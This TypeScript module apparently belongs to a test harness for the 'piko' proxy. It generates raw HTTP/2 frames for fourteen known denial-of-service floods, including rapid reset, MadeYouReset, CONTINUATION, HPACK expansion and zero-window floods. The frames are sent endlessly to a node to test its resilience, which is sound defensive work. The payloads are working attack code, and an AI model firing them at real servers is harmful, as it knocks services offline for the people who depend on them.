import { ENDPOINT } from '../piko/endpoint.ts'
import { frames, PREFACE } from './http2-frames.ts'
import type { Http2Field } from './http2-frames.ts'

/** Frames that cost a node more than their sender. */
export interface Http2Flood {
  readonly name: string
  /** Sent once, after the preface. */
  readonly first: Uint8Array
  /** Sent next, endlessly. `index` counts from 0. */
  readonly next: (index: number) => Uint8Array
}

/** The frames or streams of one write, which is about the size of one read of a node. */
const FRAMES = 2_000
const STREAMS = 200

const STREAM_ID_OFFSET = 5
const FRAME_HEAD_BYTES = 9

function fields(method: string, endpoint: string): readonly Http2Field[] {
  return [
    [':method', method],
    [':scheme', 'http'],
    [':path', '/'],
    [':authority', 'a.example'],
    ['x-piko-endpoint', endpoint],
  ]
}

/** Repeats frames with new stream ids. Encoding each anew would be slower than a node reads. */
function onNewStreams(request: readonly Uint8Array[]): Http2Flood['next'] {
  const one = Buffer.concat(request)
  return (index) => {
    const chunk = Buffer.alloc(STREAMS * one.length, one)
    let at = 0
    for (let id = 2 * index * STREAMS + 1; at < chunk.length; id += 2) {
      for (const { length } of request) {
        chunk.writeUInt32BE(id, at + STREAM_ID_OFFSET)
        at += length
      }
    }
    return chunk
  }
}

/** A header block that adds a 3,000-byte field to the HPACK table, and references it 19 times. */
function expanding(head: readonly Http2Field[]): Uint8Array {
  const first = frames.head(1, head)
  const frame = Buffer.concat([
    frames.head(1, [...head, ['x', 'y'.repeat(3_000)]]),
    Buffer.alloc(19, 0x80 | 62),
  ])
  frame[first.length] = 0x40
  frame.writeUIntBE(frame.length - FRAME_HEAD_BYTES, 0, 3)
  return frame
}

/**
 * Valid GETs, one per chunk, that reference one field `times` times. The first request adds the
 * field to the HPACK table. In later ones, each reference takes one byte (RFC 7541 §6.1).
 */
export function repeatedField(endpoint: string, field: Http2Field, times: number): Http2Flood {
  const head = fields('GET', endpoint)
  const first = Buffer.from(frames.head(1, [...head, field], { end: true }))
  const plain = frames.head(1, head, { end: true })
  first[plain.length] = 0x40
  const next = (index: number): Uint8Array => {
    const frame = Buffer.concat([plain, Buffer.alloc(times, 0x80 | 62)])
    frame.writeUIntBE(frame.length - FRAME_HEAD_BYTES, 0, 3)
    frame.writeUInt32BE(2 * index + 3, STREAM_ID_OFFSET)
    return frame
  }
  return { name: `repeated ${field[0]}`, first, next }
}

/** Everything that a client sends before its first request. */
export function openingOf({ first }: Http2Flood): Uint8Array {
  return Buffer.concat([PREFACE, frames.settings(), first])
}

/** The known HTTP/2 floods, for an endpoint that responds. */
export function http2Floods(endpoint = ENDPOINT): readonly Http2Flood[] {
  const post = fields('POST', endpoint)
  const open = frames.head(1, post)
  const same = (one: Uint8Array): Http2Flood['next'] => {
    const chunk = Buffer.concat(Array.from({ length: FRAMES }, () => one))
    return () => chunk
  }
  const none = Buffer.of()
  return [
    {
      name: 'rapid reset',
      first: none,
      next: onNewStreams([open, frames.reset(1, 8)]),
    },
    {
      name: 'MadeYouReset',
      first: none,
      next: onNewStreams([
        frames.head(1, [...post, ['content-length', '1']]),
        frames.data(1, 'too long'),
      ]),
    },
    {
      name: 'too many streams',
      first: none,
      next: onNewStreams([open]),
    },
    {
      name: 'CONTINUATION',
      first: frames.head(1, post, { continues: true }),
      next: same(frames.continuation(1, [], { continues: true })),
    },
    {
      name: 'header list size',
      first: frames.head(1, post, { continues: true }),
      next: same(frames.continuation(1, [['x', 'y'.repeat(1_000)]], { continues: true })),
    },
    { name: 'PING', first: none, next: same(frames.ping()) },
    { name: 'SETTINGS', first: none, next: same(frames.settings([[4, 65_535]])) },
    { name: 'empty DATA', first: open, next: same(frames.data(1, '')) },
    { name: 'tiny DATA', first: open, next: same(frames.data(1, 'x')) },
    { name: 'HPACK expansion', first: none, next: onNewStreams([expanding(post)]) },
    {
      name: 'zero windows',
      first: frames.settings([[4, 0]]),
      next: onNewStreams([frames.head(1, fields('GET', endpoint), { end: true })]),
    },
    { name: 'PRIORITY', first: open, next: same(frames.priority(1, 3)) },
    { name: 'WINDOW_UPDATE', first: open, next: same(frames.windowUpdate(1, 1)) },
    { name: 'RST_STREAM', first: open, next: same(frames.reset(1, 8)) },
  ]
}
